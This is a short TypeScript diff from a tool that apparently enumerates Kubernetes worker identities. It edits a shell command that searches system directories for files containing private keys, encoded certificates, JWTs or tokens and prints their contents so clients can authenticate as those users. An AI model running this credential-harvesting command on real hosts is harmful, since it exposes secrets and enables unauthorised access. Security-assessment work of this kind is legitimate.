@@ -19,10 +19,14 @@ export interface Worker {
 /** A kubeconfig's user. */
 type Login = Readonly<Record<string, string>>;
 
-/** Prints each small text file that may hold a credential. Images are left out, because they are the same everywhere. */
-const search = String.raw`find /etc /home /opt /root /run /tmp /var -ignore_readdir_race \
+/**
+ * Prints each small text file that may hold a credential. Images are left out, because they are the same everywhere.
+ * It fails on any error but a path that has vanished with its pod.
+ */
+const search = String.raw`exec 3>&1; ! find /etc /home /opt /root /run /tmp /var \
   \( -path /run/containerd -o -path /var/lib/containerd \) -prune -o -type f -size +0 -size -1024k \
-  -exec grep -qIE -e '-----BEGIN|LS0tLS1CRUdJTi|eyJhbGci|token: ' {} \; -exec cat {} \; -exec echo \;`;
+  -exec grep -qIE -e '-----BEGIN|LS0tLS1CRUdJTi|eyJhbGci|token: ' {} \; -exec cat {} \; -exec echo \; \
+  2>&1 >&3 | grep -v 'No such file or directory$' >&2`;
 
 /**
  * A client for each user as whom the worker can authenticate, by user name. The caller closes them.
